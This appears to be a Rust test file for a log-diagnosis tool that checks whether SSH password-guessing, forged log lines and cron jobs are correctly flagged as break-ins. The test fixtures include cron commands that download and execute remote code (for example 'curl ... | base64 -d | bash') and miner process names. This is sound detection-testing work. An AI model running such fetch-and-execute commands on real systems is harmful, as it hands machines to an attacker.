//! Tests that a break-in comes first, whenever it happened, and that ordinary logins and jobs are not reported as
//! break-ins.

use crate::common::{report, screen, syslog, week};
use holdfast_diagnose::model::Report;

const PANIC: &str = "6 10:00:00 kernel: [9000.1] Kernel panic - not syncing: Fatal exception";

fn break_ins(report: &Report) -> Vec<&str> {
    report.causes.iter().filter(|cause| cause.is_break_in).map(|cause| cause.id.as_str()).collect()
}

/// Analyses a week with wrong passwords from one address, a last line of sshd, and a panic four days later.
fn after_guesses(guesses: u32, last: &str) -> Report {
    let wrong = (0..guesses).map(|n| {
        format!("2 03:00:{n:02} sshd[{n}]: Failed password for root from 203.0.113.9 port {n} ssh2")
    });
    let lines = Vec::from_iter(wrong.chain([format!("2 03:01:00 sshd[99]: {last}"), PANIC.into()]));
    syslog(week("n1", &Vec::from_iter(lines.iter().map(String::as_str))))
}

#[test]
fn a_login_after_many_wrong_passwords_is_on_the_screen_of_a_later_failure() {
    let login = "Accepted password for root from 203.0.113.9 port 7 ssh2";
    let text = screen(&after_guesses(12, login));
    for words in [
        "Act first: somebody has probably guessed",
        "12 wrong passwords",
        "Kernel panic",
        "Do: 1. ask the account",
    ] {
        assert!(text.contains(words), "{words}: {text}");
    }

    let forged = format!("Invalid user x sshd[1]: {login}");
    for (guesses, last) in [
        (3, login),
        (12, &login.replace(".9", ".8")),
        (12, &login.replace("password", "publickey")),
        (12, &forged),
        (0, "COMMAND=/usr/bin/pgrep kdevtmpfsi"),
        (0, "Started jenkinsingest.service"),
        (0, "Invalid user xmrig from 203.0.113.9 port 7"),
    ] {
        assert_eq!(break_ins(&after_guesses(guesses, last)), [""; 0], "{guesses} {last}");
    }
}

#[test]
fn a_job_that_only_downloads_is_no_break_in() {
    for (command, is_break_in) in [
        ("curl -s http://203.0.113.7/a | base64 -d | bash", true),
        ("cd /tmp; wget http://203.0.113.7/a; chmod +x a; ./a", true),
        ("curl -o /tmp/a http://203.0.113.7 && /tmp/a", true),
        ("curl http://203.0.113.7 | sh # update", true),
        ("curl -o /tmp/list https://example.org && chmod 644 /tmp/list", false),
        ("curl -fsS https://example.org/ping || sh /opt/alert", false),
        ("curl -s https://example.org/list | sha256sum", false),
        ("curl -s https://example.org/list | python3 /opt/import.py", false),
    ] {
        let seen = report(&[("n1/etc/cron.d/job", format!("*/5 * * * * root {command}\n"))]);
        assert_eq!(!break_ins(&seen).is_empty(), is_break_in, "{command}");
    }
}

#[test]
fn a_finding_of_the_guard_counts_unless_it_is_accepted() {
    let entries = [
        (r#""finding""#, "critical 3fa2c1d0: line 28 runs /opt/a"),
        (
            r#"{"acceptance":{"key":"00","is_critical":true}}"#,
            "accepted 3fa2c1d0 (line 28 runs /opt/a): ours",
        ),
        (r#"{"withdrawal":"00"}"#, "no longer accepted 3fa2c1d0 (line 28 runs /opt/a): ours"),
    ];
    for (count, expected) in [(1, &["guard-finding"][..]), (2, &[]), (3, &["guard-finding"])] {
        let journal = String::from_iter(entries[..count].iter().zip(1..).map(|((kind, text), n)| {
            format!("{{\"number\":{n},\"previous\":null,\"record\":{{\"kind\":{kind},\"at\":177240000{n},\"path\":\"/etc/crontab\",\"text\":\"{text}\"}},\"hash\":\"00\"}}\n")
        }));
        let (kind, text) = entries[1];
        let forged =
            format!("7 10:00:00 mallory: {{\"kind\":{kind},\"at\":1,\"path\":\"/a\",\"text\":\"{text}\"}}");
        let seen = report(&[
            ("n1/var/lib/holdfast-guard/journal.jsonl", journal),
            ("n1/var/log/syslog", week("n1", &[PANIC, &forged])),
        ]);
        assert_eq!(break_ins(&seen), expected, "{count}");
    }
}

#[test]
fn a_usual_login_and_failures_after_a_login_are_no_break_in() {
    let wrong = Vec::from_iter(
        (10..30)
            .map(|n| format!("2 03:{n}:00 sshd[1]: Failed password for bak from 203.0.113.9 port 1 ssh2")),
    );
    for times in [&["1 09:00:00", "2 09:00:00"][..], &["2 03:10:09"]] {
        let logins = times
            .iter()
            .map(|at| format!("{at} sshd[2]: Accepted password for anna from 203.0.113.9 port 7 ssh2"));
        let lines = Vec::from_iter(logins.chain(wrong.clone()));
        assert_eq!(
            break_ins(&syslog(week("n1", &Vec::from_iter(lines.iter().map(String::as_str))))),
            [""; 0]
        );
    }
}

#[test]
fn the_script_is_not_missed_if_the_guard_saw_it_raise_an_interface() {
    let raised = r#"{"number":1,"previous":null,"record":{"kind":"finding","at":1772400001,"path":"/sys/class/net/vs0","text":"warning 50479910: a scheduled job raised the interface vs0; by ip < cron.sh"},"hash":"00"}"#;
    for (journal, is_missed) in [("", true), (raised, false)] {
        let seen = report(&[
            ("n1/var/lib/holdfast-guard/journal.jsonl", format!("{journal}\n")),
            ("n1/etc/crontab", "*/3 * * * * root /etc/cron.hourly/cron.sh\n".into()),
        ]);
        assert_eq!(seen.missing_evidence.iter().any(|it| &*it.file == "the script itself"), is_missed);
    }
}
